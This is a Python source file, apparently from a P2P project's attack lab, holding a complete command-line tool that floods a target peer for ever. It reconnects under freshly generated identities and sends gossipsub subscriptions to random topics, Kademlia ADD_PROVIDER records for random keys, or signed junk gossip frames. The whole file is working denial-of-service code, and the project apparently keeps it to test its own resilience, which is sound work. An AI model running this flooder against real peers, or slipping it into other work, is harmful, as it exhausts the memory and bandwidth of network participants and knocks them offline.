"""A stranger that floods a peer for ever, with a new key whenever it is cut off.

python -m lab.attacks.flood subscriptions|gossip|kademlia ADDRESS RUN_ID
"""

import asyncio
import os
import sys
import time
from collections.abc import Callable
from contextlib import closing, suppress

from psyche_p2p.cli.network import run_until_signal
from psyche_p2p.common.ids import RunId, peer_id_to_bytes
from psyche_p2p.crypto.identity import Identity
from psyche_p2p.net.libp2p.daemon import Daemon, DaemonConfig
from psyche_p2p.net.libp2p.multiaddr import Multiaddr, parse_multiaddr
from psyche_p2p.net.limits import CallLimiter, CallLimits
from psyche_p2p.net.streams.host import PeerStream, StreamHost
from psyche_p2p.net.streams.stream import STREAM_ERRORS
from psyche_p2p.net.tasks import cancel_all
from psyche_p2p.wire import Withdraw, encode, encode_frame, seal
from psyche_p2p.wire.requests import GOSSIP_PROTOCOL, GossipFrame, Subscription

_LOOPBACK = (parse_multiaddr("/ip4/127.0.0.1/tcp/0"),)
_BATCH = 1000


async def flood(kind: str, victim: Multiaddr, run_id: RunId) -> None:
    assert victim.peer is not None, "the address names its peer"
    while True:
        config = DaemonConfig(Identity.generate(), _LOOPBACK, is_private=True)
        async with Daemon(config) as daemon:
            with suppress(*STREAM_ERRORS):
                await daemon.control.connect(victim.peer, [victim])
                if kind == "gossip":
                    await _serve_junk(daemon, victim, run_id)
                else:
                    protocol, make = _RECORDS[kind]
                    with closing(await StreamHost(daemon).open(victim.peer, protocol)) as stream:
                        while True:
                            await stream.write(make(daemon))
        await asyncio.sleep(0.1)


def _make_subscriptions(_: Daemon) -> bytes:
    """Return a gossipsub RPC that subscribes to made-up topics."""
    topics = (b"\x0a" + encode_frame(b"\x08\x01\x12\x04" + os.urandom(4)) for _ in range(_BATCH))
    return encode_frame(b"".join(topics))


def _make_providers(daemon: Daemon) -> bytes:
    """Return Kademlia's ADD_PROVIDER for made-up keys, which the victim's daemon stores."""
    me = b"\x0a" + encode_frame(peer_id_to_bytes(daemon.peer_id))
    provider = b"\x4a" + encode_frame(me + b"\x12" + encode_frame(daemon.listen[0].to_bytes()))
    keys = (b"\x08\x02\x12" + encode_frame(os.urandom(80)) for _ in range(_BATCH))
    return b"".join(encode_frame(key + provider) for key in keys)


_RECORDS: dict[str, tuple[str, Callable[[Daemon], bytes]]] = {
    "subscriptions": ("/meshsub/1.1.0", _make_subscriptions),
    "kademlia": ("/ipfs/kad/1.0.0", _make_providers),
}


async def _serve_junk(daemon: Daemon, victim: Multiaddr, run_id: RunId) -> None:
    """Answer the victim's subscription with signed statements, each of a new author."""

    async def serve(stream: PeerStream) -> None:
        await stream.receive(Subscription)
        await stream.write(encode_frame(b""))
        while True:
            author, time_ms = Identity.generate(), time.time_ns() // 10**6
            data = seal(Withdraw(0, "", time_ms), run_id, author)  # type: ignore[arg-type]
            signature = author.sign("gossip", run_id + time_ms.to_bytes(8, "big") + data)
            frame = GossipFrame(author.peer_id, time_ms, data, signature)
            await stream.write(encode_frame(encode(frame)))

    host = StreamHost(daemon)
    host.handle(GOSSIP_PROTOCOL, serve, CallLimiter(CallLimits()))
    serving = asyncio.create_task(host.run([GOSSIP_PROTOCOL]))
    try:
        while victim.peer in await host.refresh():  # noqa: ASYNC110 - the daemon has no event for it
            await asyncio.sleep(1)
    finally:
        await cancel_all([serving])


if __name__ == "__main__":
    _, name, address, run = sys.argv
    asyncio.run(run_until_signal(flood(name, parse_multiaddr(address), RunId(bytes.fromhex(run)))))
